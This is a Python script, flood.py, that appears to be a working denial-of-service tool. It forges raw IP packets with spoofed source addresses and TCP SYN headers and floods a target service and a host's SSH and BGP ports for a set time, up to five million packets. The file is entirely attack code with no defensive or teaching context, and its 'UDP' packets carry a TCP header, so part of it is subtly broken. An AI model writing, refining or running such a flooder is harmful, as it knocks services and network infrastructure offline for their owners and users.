"""Usage: flood.py SERVICE HOST SECONDS. Sends forged SYNs and UDP at a service and at a site's own ports."""
import itertools
import random
import socket
import struct
import sys
import time

MOST_PACKETS = 5_000_000
service, host, seconds = sys.argv[1], sys.argv[2], float(sys.argv[3])
draw = random.Random(1)


def forge(target: str, protocol: int, port: int, fragment: int) -> tuple[bytes, tuple[str, int]]:
    source = bytes([100, 64 + draw.randrange(64), draw.randrange(256), 1])
    ip = struct.pack("!BBHHHBBH4s4s", 0x45, 0, 40, 1, fragment, 64, protocol, 0, source, socket.inet_aton(target))
    return ip + struct.pack("!HHIIBBHI", draw.randrange(1024, 65536), port, 1, 0, 0x50, 2, 1024, 0), (target, 0)


kinds = [(service, 6, 443, 0), (service, 17, 53, 0), (service, 6, 443, 100), (host, 6, 22, 0), (host, 6, 179, 0)]
packets = [forge(*kind) for _ in range(2000) for kind in kinds]
out = socket.socket(socket.AF_INET, socket.SOCK_RAW, socket.IPPROTO_RAW)
end = time.monotonic() + seconds
for packet in itertools.islice(itertools.cycle(packets), MOST_PACKETS):
    if time.monotonic() > end:
        break
    out.sendto(*packet)
